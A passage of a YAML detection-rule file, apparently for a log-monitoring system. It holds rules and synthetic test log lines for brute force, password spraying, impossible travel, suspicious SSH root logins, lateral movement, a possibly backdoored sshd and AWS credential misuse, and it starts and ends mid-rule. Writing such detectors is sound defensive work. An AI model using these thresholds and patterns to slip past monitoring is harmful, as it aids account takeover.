            line: '<4>1 2026-12-01T07:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 6
            line: '<4>1 2026-12-01T08:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T08:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T09:01:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.{n} DST=198.51.100.8{n} PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:15:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=198.51.100.80 PROTO=TCP SPT=4000 DPT=443'
        alarms: []

  - id: impossible-travel
    version: 1
    title: Logins from two countries, faster than a plane
    description: >-
      An account logged in from a country that is new for it, too soon before or after a login elsewhere to have traveled. Its password or
      session may be stolen, or its owner uses a VPN. Ask the owner, and end the account's sessions if a login is not theirs.
    severity: medium
    attack: [T1078]
    # Countries come from the geoip step or the identity provider. Without coordinates, any two countries within an hour count.
    # A place from which three accounts logged in on earlier days is an office or a company VPN.
    search: >-
      event.category == authentication and event.outcome == success and exists user.name
      and (exists labels.source_country or exists labels.country) and not user.name in (root, admin, ubuntu, ec2-user, git)
      | eval country = coalesce(labels.source_country, labels.country), place = coalesce(labels.source_location, country),
      hour = if(_time > now() - 18h, bin(_time, 1h), null())
      | stats min(_time) as first, max(_time) as last by user.name, country, place, hour
      | eventstats min(first) as account_since by user.name
      | eventstats min(first) as country_since by user.name, country
      | eventstats count(isnull(hour)) as regulars by place
      | where isnotnull(hour) and account_since < now() - 3d
      | eval new = if(country_since > now() - 18h and regulars < 3, 1, 0)
      | sort first
      | streamstats current=f window=1 global=f last(last) as left, last(country) as from_country, last(place) as from_place,
      last(new) as from_new by user.name
      | where first > now() - 3h and new + from_new > 0 and country != from_country
      | eval hours = if(first > left, (first - left) / 1h, 0),
      km = if(place == country or from_place == from_country, null(), geodistance(from_place, place))
      | where km > 500 + 1000 * hours or (isnull(km) and hours < 1)
      | stats count() by user.name | head 100
    every: 1h
    over: 14d
    key: [user.name]
    examples:
      - lines: # Stockholm, and Singapore three hours later.
          - line: '<38>1 2026-11-25T08:00:00Z vpn-1.example sshd 810 - - Accepted password for ann from 192.0.2.7 port 40001 ssh2'
            fields: {labels.source_country: SE, labels.source_location: "59.3,18.1"}
          - line: '<38>1 2026-12-01T08:00:00Z vpn-1.example sshd 811 - - Accepted password for ann from 192.0.2.7 port 40002 ssh2'
            fields: {labels.source_country: SE, labels.source_location: "59.3,18.1"}
          - line: '<38>1 2026-12-01T11:00:00Z vpn-1.example sshd 812 - - Accepted password for ann from 203.0.113.9 port 40003 ssh2'
            fields: {labels.source_country: SG, labels.source_location: "1.3,103.8"}
        alarms: [ann]
      - lines: # Paris is within reach.
          - line: '<38>1 2026-11-25T08:00:00Z vpn-1.example sshd 810 - - Accepted password for ann from 192.0.2.7 port 40001 ssh2'
            fields: {labels.source_country: SE, labels.source_location: "59.3,18.1"}
          - line: '<38>1 2026-12-01T08:00:00Z vpn-1.example sshd 811 - - Accepted password for ann from 192.0.2.7 port 40002 ssh2'
            fields: {labels.source_country: SE, labels.source_location: "59.3,18.1"}
          - line: '<38>1 2026-12-01T11:00:00Z vpn-1.example sshd 812 - - Accepted password for ann from 203.0.113.9 port 40003 ssh2'
            fields: {labels.source_country: FR, labels.source_location: "48.9,2.4"}
        alarms: []
      - lines: # Without coordinates.
          - line: '<38>1 2026-11-25T08:00:00Z vpn-1.example sshd 810 - - Accepted password for ann from 192.0.2.7 port 40001 ssh2'
            fields: {labels.country: SE}
          - line: '<38>1 2026-12-01T08:00:00Z vpn-1.example sshd 811 - - Accepted password for ann from 192.0.2.7 port 40002 ssh2'
            fields: {labels.country: SE}
          - line: '<38>1 2026-12-01T08:20:00Z vpn-1.example sshd 812 - - Accepted password for ann from 203.0.113.9 port 40003 ssh2'
            fields: {labels.country: SG}
        alarms: [ann]
      - lines: # An account without history.
          - line: '<38>1 2026-12-01T08:00:00Z vpn-1.example sshd 811 - - Accepted password for ann from 192.0.2.7 port 40002 ssh2'
            fields: {labels.country: SE}
          - line: '<38>1 2026-12-01T08:20:00Z vpn-1.example sshd 812 - - Accepted password for ann from 203.0.113.9 port 40003 ssh2'
            fields: {labels.country: SG}
        alarms: []

  - id: host-risk
    version: 1
    title: Several different alarms about one host
    description: >-
      Within a day, the alarms about a host added up to a risk of 18, such as from three rules of high severity. Each may have a harmless
      explanation, but together they look like the steps of an attack. Read them in order, and isolate the host if they fit together.
    severity: high
    alarms_of: "*"
    sum: massif.alarm.risk
    key: [host.name]
    threshold: 18
    window_seconds: 86400
    close_seconds: 86400
    examples:
      - lines:
          - fields: {rule.id: first, massif.alarm.severity: high, host.name: pc-7.example}
          - fields: {rule.id: second, massif.alarm.severity: medium, host.name: pc-7.example}
          - fields: {rule.id: third, massif.alarm.severity: critical, host.name: pc-7.example}
        alarms: [pc-7.example]
      - lines:
          - fields: {rule.id: first, massif.alarm.severity: high, host.name: pc-7.example}
          - fields: {rule.id: second, massif.alarm.severity: medium, host.name: pc-7.example}
          - fields: {rule.id: third, massif.alarm.severity: critical, host.name: pc-8.example}
        alarms: []

  - id: account-risk
    version: 1
    title: Several different alarms about one account
    description: >-
      Within a day, the alarms about an account added up to a risk of 18, such as from three rules of high severity. Each may have a
      harmless explanation, but together they suggest that the account is misused. Ask its owner, and end its sessions if in doubt.
    severity: high
    alarms_of: "*"
    # Every machine has accounts with these names, so their alarms have nothing in common.
    where: >-
      not user.name like (root, admin, administrator, system, "*\\system", "*local service", "*network service", "*$", "-", unknown, nobody,
      guest, "*anonymous*", daemon, www-data, ubuntu, debian, ec2-user, postgres, mysql, oracle, git, "0")
    sum: massif.alarm.risk
    key: [user.name]
    threshold: 18
    window_seconds: 86400
    close_seconds: 86400
    examples:
      - lines:
          - fields: {rule.id: first, massif.alarm.severity: high, host.name: pc-7.example, user.name: ann}
          - fields: {rule.id: second, massif.alarm.severity: high, host.name: pc-8.example, user.name: ann}
          - fields: {rule.id: third, massif.alarm.severity: high, host.name: pc-9.example, user.name: ann}
        alarms: [ann]
      - lines:
          - fields: {rule.id: first, massif.alarm.severity: high, host.name: pc-7.example, user.name: root}
          - fields: {rule.id: second, massif.alarm.severity: high, host.name: pc-8.example, user.name: root}
          - fields: {rule.id: third, massif.alarm.severity: high, host.name: pc-9.example, user.name: root}
        alarms: []

  # authentication.yaml
  - id: login-after-guessing
    version: 1
    title: Successful login after brute force from the same IP address
    description: >-
      A password was accepted after repeated failures for the same account, so the account is probably compromised. Lock it, terminate its
      sessions, and review its activity since the login.
    severity: critical
    attack: [T1110.001, T1078]
    where: event.category == authentication and event.action == login and not tags has same_attempt and not labels.method == publickey
    key: [source.ip, user.name]
    sequence:
      - where: event.outcome == failure
        count: 8
      - where: event.outcome == success
    window_seconds: 1800
    examples:
      - lines:
          - repeat: 8
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 203.0.113.9 port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-2 sshd[97]: Accepted password for alice from 203.0.113.9 port 40022 ssh2'
        alarms: [203.0.113.9 alice]
      - lines: # People of one office behind one address.
          - repeat: 20
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 10:07:00 web-1 sshd[811]: Accepted password for alice from 192.0.2.7 port 40022 ssh2'
        alarms: []
      - lines: # Seven times is a forgotten password.
          - repeat: 7
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from 192.0.2.7 port 40022 ssh2'
        alarms: []
      - lines: # A client that offers all its keys.
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed publickey for bob from 192.0.2.8 port 40001 ssh2: RSA SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted publickey for bob from 192.0.2.8 port 40001 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
        alarms: []

  - id: password-spraying
    version: 3
    title: Password spraying from one IP address
    description: >-
      One address tried to log in to many existing accounts, a technique that avoids account lockouts. Check whether any login from this
      address succeeded, then block it.
    severity: high
    attack: [T1110.003]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not labels.invalid_user == 1 and not event.dataset == nginx.error
    key: [source.ip]
    distinct: user.name
    threshold: 25
    window_seconds: 900
    reaction:
      deny: source.ip
      for: 1h
      mode: simulated
    examples:
      - lines:
          - repeat: 25
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from 203.0.113.9 port 40001 ssh2'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 25
            every_seconds: 30
            line: >-
              <12>Dec  1 10:00:05 pa-1 1,2026/12/01 10:00:05,012345678901,SYSTEM,auth,0,2026/12/01 10:00:05,,auth-fail,,0,0,general,medium,failed
              authentication for user 'user{n}'.  Reason: Invalid username/password. From: 203.0.113.9.,7731,0x0,0,0,0,0,,pa-1
        alarms: [203.0.113.9]
      - lines:
          - repeat: 25
            every_seconds: 30
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4625","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"srv-1.example","event_id":"4625","event_data":{"TargetUserName":"user{n}","LogonType":"3","IpAddress":"203.0.113.9","Status":"0xc000006d","SubStatus":"0xc000006a"}}}
        alarms: [203.0.113.9]
      - lines: # One account, many times.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 40001 ssh2'
        alarms: []
      - lines: # Names that do not exist: noise of the internet.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for invalid user user{n} from 203.0.113.9 port 40001 ssh2'
        alarms: []

  - id: guessing-at-nginx
    version: 1
    title: Brute force against nginx HTTP authentication
    description: >-
      The nginx error log has five or more failed logins from one address within a minute. Any client can forge these lines by injecting
      line breaks into a URL, so confirm the 401 responses in the access log before you block the address.
    severity: medium
    attack: [T1110.001]
    where: event.dataset == nginx.error and event.action == login and event.outcome == failure
    key: [source.ip]
    threshold: 5
    window_seconds: 60
    examples:
      - lines:
          - repeat: 5
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 4
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: []

  - id: guessing-at-haproxy
    version: 1
    title: Brute force against HAProxy HTTP authentication
    description: >-
      HAProxy asked one address for credentials 30 or more times within a minute. Some clients send every request without credentials
      first, so check whether successful requests follow before you block the address.
    severity: medium
    attack: [T1110.001]
    where: event.dataset == haproxy and event.action == login and event.outcome == failure
    key: [source.ip]
    threshold: 30
    window_seconds: 60
    examples:
      - lines:
          - repeat: 30
            line: >-
              <134>Dec  1 10:00:00 lb-1 haproxy[81]: 203.0.113.9:40022 [01/Dec/2026:10:00:00.250] web web/<NOSRV> 0/-1/-1/-1/0 401 260 - -
              LR-- 1/1/0/0/0 0/0 "GET /staff HTTP/1.1"
        alarms: [203.0.113.9]
      - lines: # A browser restores its tabs.
          - repeat: 12
            line: >-
              <134>Dec  1 10:00:00 lb-1 haproxy[81]: 203.0.113.9:40022 [01/Dec/2026:10:00:00.250] web web/<NOSRV> 0/-1/-1/-1/0 401 260 - -
              LR-- 1/1/0/0/0 0/0 "GET /staff HTTP/1.1"
        alarms: []

  # Some logs have the name of the client in place of its address. Names cannot be blocked, so these three rules have no reaction.
  - id: guessing-from-name
    version: 1
    title: Brute-force login attempts from one hostname
    description: >-
      Five or more logins failed within a minute, and the log has only the client's hostname. Check whether any login from it succeeded. The
      client may control its reverse DNS name, so determine its IP address before you block it.
    severity: high
    attack: [T1110.001]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and exists source.domain and not exists source.ip
    key: [source.domain]
    threshold: 5
    window_seconds: 60
    examples:
      - lines:
          - repeat: 5
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from dsl-7.example.net port 4000{n} ssh2'
        alarms: [dsl-7.example.net]
      - lines: # An old system, where only PAM writes a line.
          - repeat: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd(pam_unix)[81{n}]: authentication failure; logname= uid=0 euid=0 tty=NODEVssh ruser= rhost=dsl-7.example.net  user=root'
        alarms: [dsl-7.example.net]
      - lines: # Four in each minute.
          - repeat: 12
            every_seconds: 15
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from pc-7.example port 4000{n} ssh2'
        alarms: []
      - lines: # With an address too, ssh-bruteforce counts them.
          - repeat: 5
            line: '<20>Dec  1 10:00:00 mail-1 postfix/smtpd[2101]: warning: dsl-7.example.net[203.0.113.9]: SASL LOGIN authentication failed: UGFzc3dvcmQ6'
        alarms: []

  - id: login-after-guessing-from-name
    version: 1
    title: Successful login after brute force from the same hostname
    description: >-
      A password was accepted after repeated failures for the same account, so the account is probably compromised. Lock it, terminate its
      sessions, and review its activity since the login.
    severity: critical
    attack: [T1110.001, T1078]
    where: >-
      event.category == authentication and event.action == login and not tags has same_attempt and not labels.method == publickey
      and exists source.domain and not exists source.ip
    key: [source.domain, user.name]
    sequence:
      - where: event.outcome == failure
        count: 8
      - where: event.outcome == success
    window_seconds: 1800
    examples:
      - lines:
          - repeat: 8
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from dsl-7.example.net port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-2 sshd[97]: Accepted password for alice from dsl-7.example.net port 40022 ssh2'
        alarms: [dsl-7.example.net alice]
      - lines: # Seven times is a forgotten password.
          - repeat: 7
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from pc-7.example port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from pc-7.example port 40022 ssh2'
        alarms: []

  - id: password-spraying-from-name
    version: 1
    title: Password spraying from one hostname
    description: >-
      One host tried to log in to many existing accounts, a technique that avoids account lockouts. Check whether any login from it
      succeeded. The client may control its reverse DNS name, so determine its IP address before you block it.
    severity: high
    attack: [T1110.003]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not labels.invalid_user == 1 and exists source.domain and not exists source.ip
    key: [source.domain]
    distinct: user.name
    threshold: 25
    window_seconds: 900
    examples:
      - lines:
          - repeat: 25
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
        alarms: [dsl-7.example.net]
      - lines: # One account, many times.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from dsl-7.example.net port 40001 ssh2'
        alarms: []

  - id: guessing-without-address
    version: 1
    title: Brute-force login attempts without a client address
    description: >-
      Ten or more logins to this service failed within a minute, and the lines have no reliable address. Look for the client in the
      preceding lines of the same connection.
    severity: medium
    attack: [T1110.001]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not exists source.ip and not exists source.domain
      and (exists labels.ambiguous or event.dataset in (sshd, exim, sendmail, vsftpd, openldap, dirsrv,
      opensmtpd, strongswan, libreswan, pppd, softether, ocserv, freeradius, rabbitmq, mosquitto, coturn, jenkins,
      tomcat, postgresql, mongodb, dropbear, asterisk, freeswitch, samba, gitea, roundcube, sogo, horde, zimbra, lighttpd, "3proxy"))
    key: [host.name, event.dataset]
    threshold: 10
    window_seconds: 60
    examples:
      - lines:
          - repeat: 10
            line: '<38>Dec  1 10:00:00 ldap-1 slapd[810]: conn=100{n} op=0 RESULT tag=97 err=49 text='
        alarms: [ldap-1 openldap]
      - lines: # The line may have been cut inside this long name.
          - repeat: 10
            line: >-
              <38>Dec  1 10:00:00 web-1 webmin[810]: Invalid login as
              aaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaa
              aaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaa
              aaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaaa
              from 192.0.2.66
        alarms: [web-1 webmin]
      - lines: # With an address, ssh-bruteforce counts them.
          - repeat: 10
            line: '<38>Dec  1 10:00:00 git-1 gitea[810]: [W] Failed authentication attempt for kim from 203.0.113.9:4000: wrong password'
        alarms: []

  - id: root-password-from-internet
    version: 1
    title: SSH root login with a password from the internet
    description: >-
      Root logged in with a password from a public address. Verify who it was, then set PermitRootLogin to prohibit-password.
    severity: high
    attack: [T1078.003, T1021.004]
    where: >-
      event.dataset == sshd and event.action == login and event.outcome == success and user.name == root and labels.method == password
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted password for root from 203.0.113.9 port 40022 ssh2'
          - '<38>Dec  1 11:00:00 web-1 sshd[850]: Accepted password for root from 203.0.113.9 port 40029 ssh2'
        alarms: [web-1 203.0.113.9]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted password for root from 10.0.0.7 port 40022 ssh2'
          - '<38>Dec  1 10:01:00 web-1 sshd[812]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:02:00 web-1 sshd[813]: Accepted password for alice from 203.0.113.9 port 40022 ssh2'
        alarms: []

  - id: root-from-new-address
    version: 1
    title: SSH root login from a new IP address
    description: >-
      Root logged in from an address that this host has not seen before. Confirm the login with the owner of the key, whose fingerprint is
      in the sshd log line.
    severity: low
    attack: [T1078.003]
    where: event.dataset == sshd and event.action == login and event.outcome == success and user.name == root
    key: [host.name]
    first_seen: source.ip
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<38>Nov  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.7 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Nov 10 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.8 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.8 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:10:00 web-1 sshd[811]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:xCjK1zGqk8GdYx9pVvQ0bC1lJf3'
        alarms: [web-1]
      - lines: # Within the first two weeks every address is new.
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.7 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:10:00 web-1 sshd[811]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:xCjK1zGqk8GdYx9pVvQ0bC1lJf3'
        alarms: []

  - id: password-used-at-many-hosts
    version: 1
    title: Lateral movement with SSH password logins to many hosts
    description: >-
      One address logged in to many hosts with the same account within minutes, which suggests stolen credentials. If this is a management
      tool that uses passwords instead of keys, exclude it in the rule's condition.
    severity: high
    attack: [T1021.004, T1078]
    where: event.dataset == sshd and event.action == login and event.outcome == success and labels.method in (password, keyboard-interactive/pam)
    key: [source.ip, user.name]
    distinct: host.name
    threshold: 8
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 8
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-{n} sshd[811]: Accepted password for alice from 10.0.0.66 port 40022 ssh2'
        alarms: [10.0.0.66 alice]
      - lines:
          - repeat: 30
            line: '<38>Dec  1 10:00:00 web-{n} sshd[811]: Accepted publickey for deploy from 10.0.0.5 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - repeat: 30
            line: '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from 10.0.0.66 port 40022 ssh2'
        alarms: []

  - id: session-without-login
    version: 1
    title: SSH session opened without authentication
    description: >-
      A process may be impersonating sshd, or sshd may have been backdoored. Verify the binary against its package with dpkg --verify
      openssh-server or rpm -V openssh-server.
    severity: high
    attack: [T1554, T1556.003]
    where: event.dataset == massif.probe and event.action == session_without_login
    key: [host.name, user.name?]
    examples:
      - lines:
          - '<86>Dec  1 10:05:00 web-1 sshd[812]: pam_unix(sshd:session): session closed for user alice'
          - '<86>Dec  1 11:00:00 web-1 sshd[812]: pam_unix(sshd:session): session opened for user root(uid=0) by (uid=0)'
        alarms: [web-1 root]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[812]: Accepted publickey for alice from 192.0.2.7 port 50022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<86>Dec  1 10:00:00 web-1 sshd[812]: pam_unix(sshd:session): session opened for user alice(uid=1001) by (uid=0)'
        alarms: []

  - id: mail-account-abused
    version: 1
    title: Mail account used from many public IP addresses
    description: >-
      The account authenticated from many addresses within an hour, so it is probably compromised and sending spam. Reset its password, and
      purge its messages from the mail queue.
    severity: high
    attack: [T1078, T1534]
    where: >-
      event.dataset == postfix and event.action == login and event.outcome == success
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [user.name]
    distinct: source.ip
    threshold: 12
    window_seconds: 3600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 12
            every_seconds: 60
            line: '<22>Dec  1 10:00:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz{n}: client=unknown[203.0.113.{n}], sasl_method=PLAIN, sasl_username=alice'
        alarms: [alice]
      - lines: # A laptop and a telephone.
          - repeat: 60
            line: '<22>Dec  1 10:00:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz{n}: client=unknown[192.0.2.7], sasl_method=PLAIN, sasl_username=alice'
          - '<22>Dec  1 10:05:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz9: client=unknown[192.0.2.99], sasl_method=PLAIN, sasl_username=alice'
        alarms: []

  # aws.yaml
  - id: aws-root-used
    version: 1
    title: AWS root user activity
    description: >-
      The root user has unrestricted access and is needed for very few tasks. Confirm the activity with the account owner. If it was not
      planned, change the password, replace the MFA device, and delete any root access keys.
    severity: high
    attack: [T1078.004]
    where: >-
      event.dataset == aws.cloudtrail and labels.userIdentity.type == Root and event.outcome == success and not exists
      labels.userIdentity.invokedBy and not labels.eventType == AwsServiceEvent
    key: [labels.account?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"type":"Root","accountId":"111122223333"},"sourceIPAddress":"203.0.113.9","responseElements":{"ConsoleLogin":"Success"}}'
        alarms: ['111122223333']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"type":"Root","accountId":"111122223333"},"sourceIPAddress":"203.0.113.9","responseElements":{"ConsoleLogin":"Failure"}}'
          - '{"eventTime":"2026-12-01T10:00:01Z","eventSource":"iam.amazonaws.com","eventName":"ListUsers","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
          - '{"eventTime":"2026-12-01T10:00:02Z","eventSource":"kms.amazonaws.com","eventName":"Decrypt","userIdentity":{"type":"Root","accountId":"111122223333","invokedBy":"rds.amazonaws.com"},"sourceIPAddress":"203.0.113.9"}'
        alarms: []

  - id: aws-login-without-mfa
    version: 1
    title: AWS console login without MFA
    description: >-
      An IAM user or the root user signed in with a password alone. Confirm the login with the user, and require MFA for the account.
    severity: medium
    attack: [T1078.004]
    where: >-
      event.dataset == aws.cloudtrail and event.action == login and event.outcome == success and labels.additionalEventData.MFAUsed == No
      and labels.userIdentity.type in (IAMUser, Root)
    key: [labels.account?, user.name]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","recipientAccountId":"111122223333","additionalEventData":{"MFAUsed":"No"}}'
        alarms: ['111122223333 alice']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","additionalEventData":{"MFAUsed":"Yes"}}'
          - '{"eventTime":"2026-12-01T10:00:01Z","eventSource":"signin.amazonaws.com","eventName":"ConsoleLogin","userIdentity":{"type":"AssumedRole","userName":"sso"},"sourceIPAddress":"203.0.113.9","additionalEventData":{"MFAUsed":"No"}}'
        alarms: []

  - id: aws-detection-disabled
    version: 1
    title: AWS threat detection disabled
    description: >-
      GuardDuty, Security Hub or Macie was turned off or detached from its administrator account. Turn it on again and review the activity
      of the caller.
    severity: high
    attack: [T1685]
    where: >-
      event.dataset == aws.cloudtrail and event.outcome == success and service.name in (guardduty.amazonaws.com,
      securityhub.amazonaws.com, macie2.amazonaws.com) and (event.code in (DeleteDetector, DisableSecurityHub, DisableMacie,
      DisassociateFromAdministratorAccount, DisassociateFromMasterAccount) or (event.code == UpdateDetector and
      labels.requestParameters.enable == false))
    key: [user.name?, service.name]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"guardduty.amazonaws.com","eventName":"UpdateDetector","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"enable":false}}'
        alarms: ['alice guardduty.amazonaws.com']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"guardduty.amazonaws.com","eventName":"UpdateDetector","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"enable":true}}'
        alarms: []

  - id: aws-credential-for-other-user
    version: 1
    title: AWS access key or password created for another user
    description: >-
      Creating credentials for another IAM user gives the caller the rights of that user. Confirm the request with the user, and delete
      the credential if it is not authorized.
    severity: medium
    attack: [T1098.001]
    where: >-
      event.dataset == aws.cloudtrail and event.action == credential_added and event.outcome == success and exists destination.user.name
      and not destination.user.name same_as user.name
    key: [user.name?, destination.user.name]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"admin"}}'
        alarms: ['alice admin']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"alice"}}'
          - '{"eventTime":"2026-12-01T10:00:01Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
        alarms: []

  - id: aws-permission-probing
    version: 2
    title: Many different AWS calls denied
    description: >-
      One identity was denied 20 different API actions within ten minutes, as when someone explores what a stolen key allows. Check the
      source address, and rotate the key if it is unfamiliar.
    severity: medium
    attack: [T1580, T1526]
    where: >-
      event.dataset == aws.cloudtrail and labels.errorCode like ("AccessDenied*", "*UnauthorizedOperation")
      and not labels.sourceIPAddress like ("*.amazonaws.com", "AWS Internal")
    key: [user.name?, source.ip?]
    distinct: event.code
    threshold: 20
    window_seconds: 600
    examples:
      - lines:
          - repeat: 20
